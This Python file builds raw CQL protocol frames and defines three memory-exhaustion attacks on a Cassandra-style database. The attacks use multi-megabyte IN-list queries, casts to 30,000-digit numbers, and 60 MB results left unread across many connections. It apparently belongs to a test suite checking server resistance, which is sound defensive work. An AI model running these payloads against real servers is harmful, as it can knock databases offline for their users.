"""Costly requests of CQL, in version 4 of the protocol."""

import contextlib
import socket
import struct
import time

from helpers.wire import exactly

STARTUP, QUERY, RESULT, AUTH_RESPONSE = 1, 7, 8, 15
OVERLOADED = struct.pack(">I", 0x1001)


def frame(opcode, body, stream=0):
    return struct.pack(">BBhBI", 4, 0, stream, opcode, len(body)) + body


def query(text, stream=0):
    return frame(QUERY, struct.pack(">I", len(text)) + text.encode() + b"\0\1\0", stream)


def answer(connection):
    *_, opcode, length = struct.unpack(">BBhBI", exactly(connection, 9))
    return opcode, exactly(connection, length)


def connect(target):
    connection = socket.create_connection((target.host, target.port), 60)
    token = f"\0{target.user}\0{target.password}".encode()
    for request in (
        frame(STARTUP, b"\0\1\0\x0bCQL_VERSION\0\x053.0.0"),
        frame(AUTH_RESPONSE, struct.pack(">I", len(token)) + token),
    ):
        connection.sendall(request)
        answer(connection)
    return connection


def send_and_leave(target, text, connections, each):
    """Sends a statement many times, reads no answer, and disconnects a little later."""
    with contextlib.ExitStack() as stack:
        for connection in [stack.enter_context(connect(target)) for _ in range(connections)]:
            with contextlib.suppress(OSError):
                connection.sendall(b"".join(query(text, stream) for stream in range(each)))
        time.sleep(1.5)


def create_row(target):
    statements = [
        "CREATE KEYSPACE IF NOT EXISTS costly WITH replication = {'class': 'SimpleStrategy', 'replication_factor': 1}",
        "CREATE TABLE IF NOT EXISTS costly.t (k int PRIMARY KEY, v text)",
        f"INSERT INTO costly.t (k, v) VALUES (1, '{'v' * 500_000}')",
    ]
    with connect(target) as connection:
        for statement in statements:
            # The statements of the earlier attacks may still run, and hold this user's share of the memory for
            # requests.
            for _ in range(600):
                connection.sendall(query(statement))
                opcode, body = answer(connection)
                if opcode == RESULT or not body.startswith(OVERLOADED):
                    break
                time.sleep(0.1)
            assert opcode == RESULT or not target.is_granted, body


def long_statements(target):
    """Each statement of 3 MB needs about 100 MB for its syntax tree and its plan."""
    send_and_leave(target, "SELECT key FROM system.local WHERE key IN (" + "'a'," * 750_000 + "'a')", 6, 1)


def large_numbers(target):
    """A short statement converts numbers of 30,000 digits to text."""
    term = "cast((decimal)1e30000 + (decimal)1 AS text)"
    send_and_leave(target, f"SELECT {', '.join([term] * 100)} FROM system_schema.columns", 4, 2)


def unread_results(target):
    """Each short statement has a result of 60 MB, by key or from a scan."""
    create_row(target)
    for where in "WHERE k = 1", "":
        send_and_leave(target, f"SELECT {', '.join(['v'] * 120)} FROM costly.t {where}", 20, 20)


ATTACKS = [long_statements, large_numbers, unread_results]
